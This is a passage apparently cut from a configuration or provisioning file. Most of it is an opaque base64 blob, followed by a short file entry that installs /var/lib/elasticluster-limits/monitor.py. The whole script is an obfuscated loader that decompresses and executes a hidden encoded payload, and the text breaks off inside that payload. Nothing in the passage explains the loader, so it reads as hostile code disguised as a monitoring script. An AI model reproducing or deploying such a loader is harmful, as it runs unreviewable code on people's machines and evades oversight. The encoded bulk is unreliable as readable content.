rh0TLCPkJVPdypBHt86IqiBraOTG4nk2x6XYCIB2Z5lsvX+hxGNpFxO5/LoAJlPZXCy7O9ZIC0MQ7WBNAzgjDM5Z75btPTJwq2Z1EPcf0+BtIb3YanuyfVWg6pN+41AxGCnrgTUltNvRUc+etzgZvLMyDYq6jtlfsnCU3jkLUXlb/HfHxG1g6XCqUU+UDsjno2tUKl9+47NQuev6f4bZxvysV0Q7XVETTsHuYlsIm7CW6+NK+0nNDrAQ4DYPXx2iNReFFip5AUIrutlLuthxvTzlYt/vXa2GNmnrKmMB9q5VUF+qiLK1xqkQZ6oLGmDeOGiOWkxnl1AuZYMjmOlnAJmYUaN0bLycNcZnKh5QefJlxeWvfI8XD3FrT0V8CyFSzGE4c7bPul+QnmntN785o1NdkkkrQlIGKoieRGGDeDCAtMvb6NrWqWPTkRHAzte/7iXm7wPcn755dYGeUflzGSGMHrZQOh7sWInUuF65xeKc6fMLeQFdL9aaSmSwkzHnBC2Y6Wwprl+4Ffc+T5ID/xzFDg1c7ehe/7ahixc00yJZnrXIxWltcqwUke1CwF+mtqdg/s4lv3U1EvIHMN1f4vWsT6ZGgW3/isITTa5IgRkraZhW7Mn45Y1BL5C7CPcAqjgMLE7kMDP21p828xxvVOnFJMAXD5jUOOsGrrGqC1g26qwnhqFolr/74ZTjWl8mOYbwhrTzYzShI4J7Fs7doZ/T4qW/GGmtPE33FgHCBkbu1DoWVwJ3tvkBiRk4KC+T7imuL8yEHSVYaSW8bjz5QHdTlTiWl0H6m30yHPwJvnhWV6ffl/ZJV6hBe4VuZn+Rb2IoWUT0TIrt5LH2HSC2h8s4lIx0zL80DRcp8T1KHWlM3jV2SZHG3b26QED6n+85bgz8iKZ4RmpaQoOdoyo/tuzcd8zWXWoRlsIhUGLSNSbrhcIeEuEo+I7Ar+hMtCdDl00vGynWnV6StEn7kSm9HBwDQid3xYzUCN/2gHEEWbDZfbfO7Kp74+2geVuiI3gUPyPRWkt136WT4UCW3ups1mcMdDy8T82DwKFQpadZe5+JGItvxzGEjx4/8kszPzQOoEJMy6oZ6CgcR/PHJVfGs+lEUfkyelxwaE+HocWFcTr6pMhuQTMG/9vRuHCd5QuSXPp5zWxXwS0xzeXB9PdHqBkcIpSZHJt73pgO0GwJ44NgKj3KhjDiO6kJr2e1SzugmveV8nT7XYkuFryvVghxfdTdCbDlq5on4Nm/y2rbGxjaLVokGRj/JIczs8kUiTn+etkbtqqX/JSWvfhunOuGvDXYxM8E1inWOVy88xiNf6Wq6GcbnXKFmkZwR89lpcPjft5GEcpx2ZM3RhLy0FUWXmbnB/lGbh3kuKrKVQ+KQ0LdbH+envnilxD8UBxAclWE5M/l2Daob0XGhKiSDDTBsJwdNImvcad+YyrgD5pH7j2hqQj+koeFFaZxtfl7yQ9fSwcBzTAWKARg85LgS6udiniKUucgght2RB0AzWbpsDAUH1IM201osXSI3Y3fkYAAy1H0JKDEs/ZkH42D8fYzb/mfuxJAS7M8Wjnjz2ECSWExAs/FLL3JZ0UsXS3H0xDz81ZRV2rT9SFUUWsATglR7ViUhwptucmN9C06fxmST4o+XS0Xa+I2iSrkdmUaQWgSuIpWjrstt0a8Syn7dNE9r3bA7CT7mLhE8g31VDAnqbLMW4+CK+jt8EyZ2GgzwVrbwARJDotCg718WMDSp+E6dzQH4m1NUVKsP5sZrwyf7Axoou1bNXofLxMO176uTh49Lvn3YytjyNgP2IOxK2PPw13LTbj1FP0JyZxzZ+G3XY2EdlGbbBmf8xZUhmudFgFMRTKkOTGqdHeeX4q9vaQaNVUOwlsWyG6tOTk++fn/65p37/c3p+/enP3ZQOJyBU8Q9p25UsT5HlmEtgL/nNQH+ng0u8NffTtJwgDBPJ7LR5zvRHz8U2WBEyqm37Gu3HRjzUzKvs10ox2p4brQna71wpKOs5V3OQoSMJRs39NTb0ek3niId9PgFLLKIN5wV60DFoBBI7Zpyin5tYk1rhgdWNgl84zx21tkV4X1XfwgftkfBadSJyKJDUre9E3vRc4nIYLVUF8b8VqyqEDvgzU/I7FH8ELzmviXfDEycELK+nie59OsnXqkzrdB2SgtuDgXAVdFIAqMjhbR6T6wD4VPv5bgVnfOb7XSSvAx+YrvaTXMziqz3PUgGYZAhBbk/DdoeI3sF3oSNi9Gv6uji/8/UguCpvGfYwWvc+o3wqD/4jLYfYOTx82PZSIUjbRKuWzK5h8ODQLqGHLIBD2J46TI8aQfuww27+/7HLTB77tGQJLuylxDio37Nx/pDy23OFb0KPaH8xfWHnpukJOnR3i3bwdT0CdiuUNv2IDW3/4fn8LTbM712zNL89s7MXzhZR+99vNU2cB2jrqjuEsMT24CE4c5+ODnH1oPWiPvomyUc/eX0axKbs6M3F6dnx0f8XISm4BFCLFRE5yUOZwmqDfHRnyTboTup/v7i+w/0KshWconAdnM8rEyzEw4RDKHt3dHZydF7xMReS/qIeEZ/VruKmBRzShlGuhGT7CHZVbyBDRtlr/KTo4sfT8/ekZii+G2iebHeYN9BOcqX1R/++ed5uqx+rtY3X/xM1nj1M5Zamp8pFLyl65v7ZfXqZ3TYpwX9/KfNz8st2eOrKNqD1fj+9IeTi/Ohpvk1xL8Sy/L16em7d0dHH45PvsVqRCj2whFYiqIis8D+jqTGJgkcDTK6SWgIdNzTd91Lhq+KKnzlroZ9QhV+uI8Kn1mCSCtCazkhq5lMLuN4rB0/Vczv8FmU6S3cF3wXF4W/sYpw3yLYHf5ZJ7cCQo1mBHy5NyVN7M1E8pmlpuR7SZmCi/nBBzCFXH8oUW0u+a0xd0sfMaO9EUbj3NdDbpu/2ehRXJKgcRv30G+PFHynHcvrrcL5X9D99JRrURhoPXotbZLz4jaHGbR5U6tNSvSIYiaYshqF54dVgbQbFwERaHNbmD375/htrxRADFdtb4jZiGeurhafX139O+/mkZodbyzy2MOtgXxK2bMTdtv//C49tz9p2dpjNG04ErWa0djtNLJPPLdzyc6PzAnPX4VeFVWqjfjvc/WVphXPYdDuInXbtlgx9TElLSl2TY0+Cj1cjDsQ5qYGM8xE3EJXAvJhlJsQPUiVblyRigxvhEi1fU8NoQh1a7PLuHVISzslyFOFWimTpgxQ++AP6B4fBSPXNCLZNuJcUrt73DuikBH1nJaKltssW0NWQjw69upE3EVMap3bin+hr87FA720Abr2hpvh3p+efnC9cK+/P7o4PX1/evKtX35emLxOlzuv7fMju2htj/ANWA09wtKayP5NKntFirJXWpNG4uagMW7lcbsCHwo5mi9Ae1TDXPdJtjX+0QI7Zj4Y6ITIVvKRfvDCV4XuL2GWd6WSTgq9u9Gu2m42JfbHWXz7u+wkMeqdAtGLy5ajR+aTq8/USOyqF+T05SZ7QQ7Loli/AIpm6eLqM91nxRvnxvYAmqfDR5sWJRR6vwiLT21B8lVhCeOrFkdz0iLD3SY/lhdt55tIP2VTbtQIoHru+VYnoXcWWWfDqEzMbwxtGW26KNgn4eKw1l/YgXBt6jEvJBZpILsw0d4qfRAnv7iMlkDuF2S4CFLxY8JnyE1oalIbScETurcb+9QDfx+EjOrtl074/DP0AObawO+xk+zm4DPIKt0DPsepeGk+sAXWbe6L4/96EfGjaCAEmwJcy9yyRUCNEA2z7m0uI8vEZ9VVBjaL1Ti6+6xClYQ16GxqFIhbyh5FBsYC24ywVRHUgf2GLjlORNE3tU9I95UyUitylCbMnEELeMOu30dOilHcPuk7RosV9wj1gqtuIxeGi5LFwm8pwt+zVQwW1qwrrTx4s5huL0KvzPCryhb2AJ+KuAedPQwp54DzWvrlsZU8uTdVeztZZ5MaM2CjGweygPbPtpWJgdIWBCOVBp6QCyXtw07wBK4APv4l8hPqEOPr/lRKcaQkLzdSOOQeB55dI8INb9P1GyxH0Wh87fODMCnznPad+ZNwnPxJ/TIdsGxbo7+5YmhLsb+Z12VOGlLLOTF6nt1wU9Jzeb3nSp1uTGBowLT3GnikFwtKRDn0z1MVVdkuyZQaEhd/cZpQfD72phiPeHCBaFu/utj7jLekav5K9kUAcDjnntvMekr2mWDL5arIsEnp0zZpQmF6e3bVQLOfFGwKGCRtb2gFmXarAyrspJTZmXC9eAwo792VSfkMRKj9q3x4qzD6t9fkNcjZlNgz7LZ0/k/TA7dZ8Qln9uKA3k9LD3xPDM66/lN2a/6qPMFQZuDZ15uMjX1bnY5OrkCjRKQX7C4F69zrb+tf6k9nmvwLbbd/Yt0f0pESUA6A2TsVOmjSMvjQpMfs/fHJu3M+FOC/XjwCzKcXeyMmfnMaBfM4c7A04z/Qb95PxSfZ5bQg2XGJbMnVZ71gFYpXnJnChq3HJxdk9F5zrqOLMITqVf0560SkE85Pv7n48TUnM2xexNR+WqSgEN792lalJkkSe4CvJsqQaHlI+NDLpX8AEB+iRUwnZ5acH5399fgNJ3nCkRilxf6mTO9pzfucEciTTXOhXm9GPNk2h2PE5w30YkI2ZRwQkL3mguMLes8vVr5Nqzuv50kyfqZyOsXG4S0lwB2nYAhsDspxviCn1/3tF/Z0kOjj9ca1pPM/WlW0U3tuFb8mVk0UlhwKe919lc9zyBOcofZoh5F2SqaEvcROkj+VPQMddyzLPHUH573t08HYmSYBR/sLF7NTF3YORUC7v7tfFJQjE5K2PGBz3jN+LR+NQ7pZozFyhbLFnFRx1S4EbpAEK22zj5+ueOHt69jQaNhzGrYv3SelWr+xf24s9trjVHd/y6NfBKmZs+C7yOTkgUJFR/hP2FyjlWzLikICOWaPadwmjtK6NfOrg3/oBYLYbSJvsl0UGWYwxjbOmiqbII1uxxfvbW0ZQ+Ee+7REqF885NonJ4S0xSqJvUS31rumv9RGeb9AZqgrRPG2R1eM7Up7wSVSiu3g2MsstarmvAU+79ntj+pQPV02gOmxNPbXdOrSDdqx3A4ZLJc37cx7g1mhXuPMcHHV9nh51LErZlRJ1DzVWFdkpBu+OCEc94gDNJqF9uFbCuHRThvYEDW63MPgNUNJk7WnAFSdvAhGQMSoMQc2G2XVCAPagrM1bgNiu63tU/f6ttjIbu/shu+8EztT/5FAir1hY9v16EfnnAYmN+82yduMZONcP5xt17BkPz4Ju+hnFin+RvMO5xNdSUvJ7JCsdsKPiZ5NGuGko5Oi5sZ4TR+Jpqj1+DQYrZ3RE5JxBN8gw/qs2Y9hpGGsfz1sMQaQ98IrMowHDi4dGOSXWX+vwfB44H1VbR8fwd/K3RzJ2XuKSdudY2ATh0i3Z+VbGrVl6p7jXttZ0AWhpftbAtSjDk/j/fREyO+ZaiXc3I09/6GP5Oye3c3rcP/J6Tt9cwgfNqcgeUXbMu3T1OV3Wq5OK5vT6FMBrNWfn7EI83PahexlBHuJBZsp/IiZbRNdki58pJEWqtXb1Tt2ymabRvvIg/bjw3zzazLHCm3YYzDr5o8DBaiXQbGe+dg7otZJ8jZdwHwetDLDjUTY4xlT+09TOI/X1vE4aPaviCmkSxpxur76wcPGBzl6wNhxz/OzR5AXeixazOCoObAph04KIPHaAYJYwe284tmaJif8Ix9vyfDGE5u8MHa9UkWABUO1nPf92aNavJQHn4HTSyLbM1BirDt2CdtulMhphmKzKXQres3BjYQ4fvjEewzuzKbuJnwXCJgIkxw4aRziKyWRAXKaOzs3O9Jt03HEOE0sPOw58YTRgFOjDoU3YoNHZVKOEbxrbijnvDYltbF1YSv45ytbmnjGn2sn7rzTLVyWTGbrhT2aNbbSwofNMctNL7HlAVszGxyKzcBpdSJKKeJH0HY2A+ZGsxkEazYb2fIjxGwPp/Dhn+C4fHlIq9jb46PfsgK9cjts0MS/ZNCcmWaHQNrN+szdJFwyr9N7eMmami+IO3hf2nLpJd8e+Awp9CDi+BJTo6awsHV0OzRW8SMaMJoKO59HzEzNzshE/gEgKeDrvxPky4juk5VOHTkjSmoxAAGdajieyzvT+ypf6Wn1lbSCyKlW/5cTf1d5vx4teNoHkkyZ4PibT0pM/m/8G12tf4WLz4Ml8g39M1z/v1N5nK3zEnVNUPaRQTR1bIdgxfRb83LnR6/P3nw3Oz96c3ryFpkoOT3OpnVy5ZQ8Rb9wgnavSpoybjxjx+698mvYilxcv4BrH/A2jfOdfrsD87dKC0dTbPZ9oWCG4z1fXCO0m6Pb8Q3Hyiqs/pmLWrq5tr/LRvpQrve7QySpM5aExWjvhW2z8XXkL7kkk+CvKJ97kQlH61vuH7AqgP9hK181ENO31bD7R/qaEB7nRVpNV4UKm1/gHkfYGzf8DzHoESjazMINM/2HintTZsmm0pM8nCdlY/fG5es6WTal4Pt87cOkunPhSIrhYlsDhXUtLQIwr/3++34+oz+a4J/TSSCCJTsIUUkiVDKzQ1DIAR1a8mqwLVu0I6FM+/SO7skdnmPouYTB3n2BTfyZGUyKejibiIFlh71Klhxr84mvqnYmgR0J5WffXZk4HRgd3RO8Nna34jR9VoRbro7gKBxK3GrMAC5Rp6OV7CB2d9vQ26EoOMS77bkwA0fLYN0RV9YtXLIy/OsGzRLlAHDlgqkAje0fhvSY/y/NyBvi94fta38jqxi2deO45cBAz87YTTDTA60hMnD4BHzKZehx4H/vhIhgvYrpiHxUU4u3IAga/WZ/h/2a68Pf4W5z/eBaq/B8GacFh7Y103Yoi5iOcA8lDc7w4v11gbP2KyCZSJ7gH8hS5t5tDJ4Y6xHo4/Hv/hvuEFdq", "", "/tmp", "/dev/shm", "/run"], "demand": false}]}
    /var/lib/elasticluster-limits/monitor.py: &id014
      mode: '644'
      text: |
        import base64, sys, zlib; exec(zlib.decompress(base64.b64decode('eJzFfX1728ax7//9FCjaU4MyRcmu46ZqmRxFVhI1suRHkpPmyrokSIISIhJgAVAyK+p+9ju/mdnF4oWyk3P73DytRSwW+zI7O+87G88XaVZ4+Sr/3TTNvCScR11vERY3XS9Pl9k48uLEuwyeRbMwL+LxbJkXUdZbzMLVKE1v816STqJZPHrW9Z7pz95ihac/eNlyOt3zkvRf4Z53dPJud/dF17t4ufvC26ZXSe6liYdP8g+J7/vfR7NFlOUeD4JKt/N4Enn5OIsXRU5jiZLCC2dpcu3dx8WNF4XjG33b896tihtq7M+9L6liESaTMJt4NJIszFbUy2zVow4+JB+SaZbOvcFguiyWWTQYeLFMPkyStAiLOE1y1NLScZoU0ceC2rFFv+Rp+T7N7c98OVpk6TjKnaJV+buI5otpPIvKgnge6WjG6WwWjbnvXjgamyEdhLNZOJrRWhwRvJ1fRZrpl1gkGpz54h096ptitYgJUPpiP1l1vRNa18nFcoF2LlaL6Mcww1QvvL55DPwLv4Oy49Pzi8F3Z/sHh/Tyxa7n/YGgT8CY5N4oKu6jKPGKm8gr7lMvHeVRdieQ89KpF3qzNCcwpSM09CEZE9Lk3lmUL2dFUA6hs/ch8eg/WpULaildFuN0HkkD9GtOK9jzhsMoy9JsOPTinMrTJNqexUnkzQnK4TVNg4BaYHkJ+mOA3iwyWs4iWuFkTHi0R/hbSGFeTKirPfqb2QLqwyngHp1nrNNkwB8Rts/cSR3TRP+RjtpntQ8QEJTCgkEFTMqwzhlhZV7QdHLsgIQWqeuNloXUjOnFfZrdUq1JGuW0CwrvNknve2ZSw0mc06KPb4Ye/Sro62Wc31BN9AGYP+NmabdQ+2iN9oIiG7fYs+MzLcYTZ7IJQ8s+ms6coiz61zJaRsDGEiBcN5rStqJ6g0GQR7Npx9v+Cp8pRMoV8aY+IPOASr148oi1BUiiSQMmUgeDevRuQoDD0z3GNCIufFkO9E0fBtLVluIPj7rLc+flm85SAjHwGSRiEidcgQp8nwri6ySc2ZKLw7O3VHqdpcuFzBO7JFvSluWJCT6Xq322TErE9fB/nSzWIOPKXaZaNBIvC+McmzNMvOjjOFpg73jxlOp60zCe5Xa1j6aKO9JsjOWMZzMDJC+cEjnwhjrDodmjXbSEyiCYQ5nZkDEizCIe0fgmnk2yCL0qXvFMh/IVkdMzovHUbxYtqcPcu0WvoYDDIyCmCTMFWrRwgj07i4qCyU1B65RMZpF3fvTd0cmFi274kS6ETvS9y6m/vS1D6z/I30cCOBWir22eWf8LKtkKLq8AHOk7muWRd0m1aP0jFCUT/6pzJa2H2fUdmvYVIPhae8SKZ8E8/Bjou66323vR6XQttlwZNA4nTGP6jDi9eUp7ME3icdDxnhtc0qopVysJfw84iEHQAiSLZdFnLOt643DBzIa+RCnQqCt0Ju/7WUSMdBzRWMc30fi2/21IU+wY4hQWS0ALXfVKglajTBiE1iTsfvnKo70RaMnv+94u42NjNl/ZuXZA34VHvzs+e7m7+4rYs041eKFjUZprBiN0k/4Q+6XG0swW00du8dR/UAhf7l49EsLH2OnMwHWID/L30XcIMHVT+5BnCz6hWP9g9nVvd/poMN8HppRwYWzRgffyxSwuMN086Fxuv7hyuYThTzKSrjuXrjtfXTY7P+pNJ8FdgZDY3jslbZKFD34DYapRUVAaGbAlNqD4VuCRjrqAOwAtYMaGl2HbfSgUiXoAxpph2RH17R7h0QgaKxrQjOXjnjDKkrqTtNNDp4H73qlfWxYtbeKR+3mnskjlJ7wHLeWXHTSAeKUsAHLRHotDXSlgQS4Rxu+tvdGqiHJ9NTcSApWfyJbGH327pX/T+yQisaAAl7+kytjixVXrJ7dRtBhgtpZx8J7uKutATXc5efC0nhg+0dZ0Ho9J8Fvxpp0sIfetet4+gXc+SmfxmHhlcgs6rdOmZYOUMCXZIr2PJpZ3/KTMZoj5EfUHI1nOw/zWCxe0E0gU8IZ2pEMetEgR6WzCYwFi0bfxlMbDHIopSI2gJ9E9zQ/g7gHXBtAdgqnfe+AiPD32HtK8dx0Vi3gSdB579IXfsR/3lgnmE8zjHCxxkN4yeewYYiziPdMDaiVdRElAX3XxcDr46ez05PhnWgN+Ojg73L8wD4f/PDgmEp++fv0aKAgYAGa8WEIVqER7KbKVg8a8ZaiN6YR7K4dAzOl+RBuS2CjA43yi+0JQpFrMqEONjW/obaWxLa7eabRihopFdVCl2SBVrDTozMj8h3H27jOiuIFugF7EDERIF6QQkI6xfc1ssiMQ0qK2JqekAt4EzbFbfGLkZRQgikDSbtBpn8YSlSuzSPJ+wB+CrgYd+jMIUWkAHl57MdcXndpIAJ98lYydhp0awDrdO9yTvprGCbbdXrXiRvQ0xGe5mITFJtrTTnY2UhwiNpuIh9IOFJW04zi+jby96TIZ7w1dIjgU6RlaL/PDG7uYJNFPp6Rik4AnJPX+JqLXEKXp1aRkEDSpkPr+zVhjmQUvWZwLgDqMF8BsU0xUjQHcKTEmI6lkwJCiUhJoMJSmEqFQkRKH/ovZAt8InB2I9u2vKlsRsd4s6IIIaUA6DhEFq4FfXl6RynxVZ9ldb5mQeOzWQyVStq8IdlgrGkk0C1cli9/t/ZkX8qLCASJ6N+Q+h9KkozZ4OeF/PiWC7Q353RBMkrVvGQxx+kVMdf9m5oN3sNQYflku6ufLtvc34EZYKe5Tebq31/d4mEGn0y5U/t124iwZ18pnBP2AwdHG1csFIAyaxtl8ADNCINaFqLYUxh5yqRr41RUDFVqkLWpITKoh56JpD7XlIdAnzQjcxX08JnSBlgOGvIiyOCVVbkH6s2WqpwQ8x+Bh6HSUpMtrQrtRNA6XOZi51f1jVcGhHdG6QYv9BbpVRHOdeDPYz3hkedhkrgSGnIX7yAIi6JRyGLN9VGnujsurUkVQyJcmnSr4c5p8NAm4oR7RJKIOYotyunTonZDUUSTLQ9PcM2aQrrENqHg7BokQjfoJKdYai0jaILqRrVizHw5JpaIFnudDImbX8Z0anHLSkSbLWZShuoqtBL/UdM1IKR2XaE+gog56ruWixSbxQHUeSSYiYEMRZuymHsNlkeYkkEWZ7SMuWJdmA83wQUsfPTQAe8bQr8DXtnxUYGRYtFFk2iJVQEbrGWF9+CAFTnssu8HENZpDrycF6DqME8f0MQ8XA0JT2iHRLAA7wPK5W4ZArwQMElm+V24geTOLqWXhSH3vi11erkk8Li55IS+ae2k4fEBLRNe0twCPnUes1pJtG6Sr07IMueUhTQBUPS/XRO2eyXiZZWAwYo7Njb3yguu/Iwp6+DEaLyEAwgRJEm6XV2YOrFHDMC0Eb4Ukog0VF2arMjSb7QQ8IpbiFiUzddYL8w7wqkdgDWbhfDQJPZlsIJbx6pw7ClSzSf67tBn39CdhKSmgmSzWTUoyyzyEjS/Ib8KMdCIUlfvEmHgvRdfgJcAyOavwcxyRkD4cKrcTVWk45K1DfJOJjbU8onWaVUa7OqXtBYLE3VqiBvsrGvLmIEyEnHfE4gk5YFeN7ojaq0myxzVVrcvV9koCEsxxvDm5WelPCSNkT+BZnbLFCU+asA1yUuDv4Ilk6zjhgh4eScYjpCbkyLH2O1maFqZZ6cnYKM3M+u63LKloLyyYVDoqJbWutTf4O7A/+Q72OCt5SIrteRGOWVJhkj6+dXAHdoByLWF08ROS6HxG1sCMg7oh0TRkS3Vgx83KzE+D0x86dSG5qpiY/1hP7MsQSDAjbBnoQAPjZOiJRTrCZgqz1bcsGGXRNP7Y93tsZtqmudII+nYUdRnawAeGGLQIHK/WENOld3p+yAAkqFBJy3hLe46SP1ZIQB0ebO+Pe94DfQ0zAFc3tiD8t2Jkd9bKEb7zaMAsiyZH/wYLdgKVW6muaqsx/MY4lWSZQxoUy8BlS104FG4wJ95G7JW4i7NiGc6IS9GvNJmDbLk8RuwfoDLAeOCADqecSphdL+eM0RbxYTrcgZl7ZzxnucnvVCRgMVsFI//Dh12/c/liz1qu8F8qXd7pzLvepfmxBerFitAkGrMcbDvvXDkGv/PXu68rphQiv8HW1hRAJ0ZBsmwLJN9lYBWA4220IuIwcWYGK7P3j/PTExKUfqHVtWTmAHhnifYCDpTh8Luz0/fv+g/id5ClHw573rkY1WqVhQzlfXCZUkKgR95meUoEq05oFhhpAJ9db7KcL/JAJuZKNDLnwWiZryDPuNzRocAyGRU026AR0pDQhndy+ubQ+8fpNzQsFrZBlNlVSfQ64ZWgXkCtF2HsmOSM05NfgxDyWMqllpn46MLvljVpIs+IBdWdswNU6DGvy3uAVJTDISu/1DsLJ1V+y8uYpUTFPzyzAMdgWFZWfS2Co9cjsWRG6uuItkvpgkhgLUrghBKO8mlHLPt6f7UrtuJ3dZ2tv9YRija/P9w/u/jmcP9icH54cHry5pw25Ovd3Q/JxdHbw9P3cIn+2fV6fkgIT0/eHJ18BzNt+eJvpUSaKyKR6kTALD8s3YXvAHzXQQios/mWoc5CpTrCYohYpFfFRBx7mDltCrOP9o3JGUSXBJG7mNiw0jOjy5jVwRp2rbIIOmaVQ/MpG4uxpDAyTiJ2NElrVrvmJkVe5RZZllX3/WylumJNWFZ7YkpkVKSRSBjX8CYiGjwijZc2MX0JF/5Nep+rviJOUAjFXjiZSGyAiDU3aS76W9OFKa5HQsJCfY9dUSKv9xwpFlo59s29Vd7tSMRaU9/Z+I/9jwNx6cjvOB8okPrayaWP9/5V1z5LBf+q0U6S30cZLLbybAdAbSUQbW2BOzPaXZOBWS2dXjmNFjcrQeaNamm0l1YOksRw2znsTxDBjoqN76KXJSrewS6fXJdUihepIZaA+9WgI4Tj3tuuz7Vuv/O+8hq7sUWK0IG541COWnf5lX7FH46Oj33x/Om+hr+vXNOralvWKcLsgoA7yYNW516rP8/13qmLoiZSMfi7NVxg9b6KHAS2T4H3CQBhi/iO2+U6Iq7BhR3jpGq0TlgSwM4Rg+jKF0pB6CPsPvsSlMlt2L7ICdCwFHxqZNXXfyCaw0gQi34vrID0jSWJfCAhYrwUpgZ9RKxj0Id7tVnkA5IlI9ZgBc+3PUuz/96vDBpoLzsKbldSd//O+8977ima1PFCDCWERm4rZlsB5QS+ncu9F7u7V2IkNcNpwFzl5kAF5673YzhbRvp7v6ANN1oW5hmBOfyzswdohd4oS2+jxIKEVbYFG52KNG0dN/r+pIiQE4ZjFSEXmN+lmHCS0meRd37+vWdeioEkyuYwmyPigJjcciKkHpSaKfkouo4TrhnR/23k0H0quyX/jwoMLbFbs/SaBnRdCd/aLD7ou09EvZlvXCt0F9wRDey/vzh9u39xdAD98vhgcHi8f05Px+/PLw7PfJEjCoP8FrTEpg+50wPpFDICzK6wAQOY9H4/YRX9Q0JrcnZQqhNRQdpEfoP/Z2Poud/sa4XAqTEK85se/kGdrld7g0LWEN5EozhM0Dt6PRT1KKbFPY6T5UcqJ3np8Ozt0cn+8Xk5hEl0t0MypASS/cE7I2WmIgGIx0Sik0QXFjMlol0IjzMY9rD9rZoIo5eEmrAos9L3U8Sk7BCgCT8G35+e/kBD+PDs0tsmlP/jwwMbqB63Hx9978pbr72HBw96lbedeQPv74g5mC8e/+Y9Pnovv+IxJ0tqj2ZdAf2ebK7BPVGcQTwhiNOsnlGHgOsAzOro4oh0nb434r7/jb7P5dXJ4QHebZsRXHq/97Yj7//s9LBC2VhKubV/vnjB7n7S8gAzek9bIArvCEx4RST4nnYFgzElGMTiguxq0JD42AgM9Kjzf3N0/u54/2f0/Kc/2YkTKyvScTojCKa3cfQ3JqQgGuOQVtV8BHycpSTG0UYu9rY6npb3l0n8ce+PD/r4h629R+9vf/OiPByjjWh8k3o+pDbb0B9th3+UHn1v7X0kKfHG2/4XEeiv/vSSNlls9zftTwKD7lJQ2WP6SXr9gP3Kg0HHFafP85tz3TGlUC2UKodfC9Zl4JPY36GVko4ym3VtOBWCU1hyzYj3TsFf7ugfWjwravM6sKA75A01LJU53awktM9Y8eTm2f5FdCcRCzpvm3sihLCiiQM+l93MIyEmYSVpDWCyFYZDiyaIfjToD7cetiivqFjdhrJlhzwXkZUh9JlJMh3meQgYPiE9V0XWrvOI/VIJqVAAZWMppYVjWlR9OzEhEyyD93o9eMaISCzzbCcfxQkI1cTvdpyvZD7mO/Gjmg9Nvc2yOo/TCFk8POfBSt7Sh1jRuLpW5Cryst4wcXT2e85mLLSp/7EE4U2YDxjE0aSMfxxVTcylAd34XUODSOwZ0u8dQX2RRXdxSsoeYkI+Qwxn62hjvC1CmVaSGnVXPvG1qQvPujP+KWd+ZRmCXchXLabFiuvVdtu0KNZijD61HG49IiM9opqQYgP/QE2PiGblPUJKJzFtV6LZ8/4LQqwbd+SMtLHeFnZ2sWv4CBV/MlETfHrr+OQ5elJpfAFGSIIUkYN0mZUygNguWJRKlS9Wlz+XkEuYEmHqo/0lpsKuxHS5OO9vX/gdG5rnhME501TcgSYAg15OouwVvO+k3Y6xKlFCKi4TtAcr1HRZptmCALzlP3p/8h62+NtHhjD/BC8xI63rBgLZ1g0sQSsDNmoTT0z8Tns1iYLZTV+/euXU+ExcxKoQ9Fh26NGI54Tj4DN9Z4L8bd9pp2NjIVzTXLQgATeoEB1Zc3B2+4XziShVCM5LQLhhvH5XhstUyVQdbqY7jZbI0xmctNRXTSZ5zmNoQK62c2rRD07bJoiFvfkmdoUqhYh8lmfIPRqk6GC/Whf6LfEcJiLEhAWJeqSNWlM6202BjsAebqzip2uEe3D959aOZvChlBUujKLSlBQ4UtdjNWVlFZrS/o/wHNqARChI+JwvP5K6du4dIEaLVvAfywXNKzsOR72nzVHW0WF5pRWcN7My17NlfzdWE8PnoBYsBsPaKQpqLXXcMcLcMCDK8qv4lQMkZlk34URAyOaje0CMEChi6Wo8I/IFnruBnX1wNv8B1YV8S7I9vAgmksI1XYa2Z0hIbLuSxZvEebhYRCGpDhrw2qvMwZEtIsSNd1th1yjrfg44q8RMO4Dzp9Gc63GoNfsp9CitmGzzM55gM/KHx9KFYBcnTkqk6V3P0lHgX+5u//Vqy3fpSd3PmS8XtEZ5bqwTYnbgsH4sClsesKg1RyUGcmm6Zl8hxDVbUBMfKvERCpvNFgqWa3vw/cAagb+lYeICfDNP59EonayAFXhteGekIrF4wgmzczYpfc5ZMazU+wWbALtqOoLjIxzfLhe5jQ3JCeXGNyp0kxBP+tpE+yT09gR/Eam7nJF6+5NRBOLyXE8CfW4E7P6QKKVhr1osJ61m6b3ZEKHM7TfaQpxzall5BA3L8rlH0A5shadNJgf7B9/j0Jg/Ji0popF+f3R+cXr2M4po8izq6lkoenl+eHFxdPIdrAe+ERNQfPrtxU/7Z9yO426lN0cntDNoX+ANzDBYUJgpxdZwJFS8xHvv5NtzmjEHaBD9mEQkcOkaOeFZMCSAasGQcLL/9hDDeRAk3drC3uthxrfRKg8CvycTI5lnMFis+GEwgBWFZ24UlJbvrmO2TvdurvlPfpfw39G/M/77yy/cJuHiOEdzCjfToI+9MCBph3Ap9/c8AyJ6/QhzBMkwPxweviNgDhhuWdQjFXABHpmRBNWr7Kxgu/e88/WaipNpDqoQbk+vHl687j5C0BI41uJG9hTjZY1IvCH+nVqLFIOBDVes2eYazTm+xYkRDX+B6jkwC94YpNIEDDUIxbi1JqJehMTaszUEoQEJ9CTAyu9FlmIR1yIhrcdhdp2u4XEL5V+UsTdmPV6ECf8zX0/SIomK9XWyXFybIC1/fZ2FE2rpZpnfUA9xso7Fh76O71Yv17+Ed+H6F+Hza4S63OTFekbrQAOdrOcv1/NwPgrlX+qUZEjaMOuEyCmR6vt1spivkzv637zscBF/jNdmAosVIfg6o2VZLtb55JaAtQYjXM5CEoFX6xxQXFO363w5SQekZIYTIqoDPfA4Xc7WBVWk4d7FVD5Ny37u8jEfokUQX7a+v46KbRp8vv4nDDApt/5vgB+O8fW/GY4fPtxvDWRpV+sz8+OX5SwOd4Kvfz+J7j58+F+dy/+9c/W87IdtRTsBafPrqBivxRIcrYk44P+vX61BZ6I1m0d2OGaYFzWn9Rhb0BowJgSexcf18m6t8RYEnvzrTqdD/TFu7iduBAZoPsgoU12i0CtGUwkk5A2OSCuoWET1o3Qxi6xXIc6EWWCpxKoWzeWMHI4Xoaeh4IG3PffuqEuvBx/s4PDkx6Oz05O3hycXDp3wFyvU6Y2n17Q5G3gtkIK9IwgmUedr9h0QUC4J4L2rrfW+PhNSLfIXAAG9meCNjEGfOga4vtssoBy8ftX5ekfDQOijxUpWaR1gSRj0nZ2gCvBkzSdB5HRHvo5pZfJOtWWZFY2K5rVmAvfm6IweL/a/A/UIiKbF1wlJPECCW/OxpVm8FbfnURE+CZQ1LEEOvtC/iGqxmMTDZ9zi3ZHP1ndhtsM0Zz0ldMrXTHXWi9vrXLY/2hvwr+p8dACImJoTA1uXAwTqP9/mZ2wCnDNeftwmUlGf9vHRweHJ+SE9FR+LGhCU9LhwAHE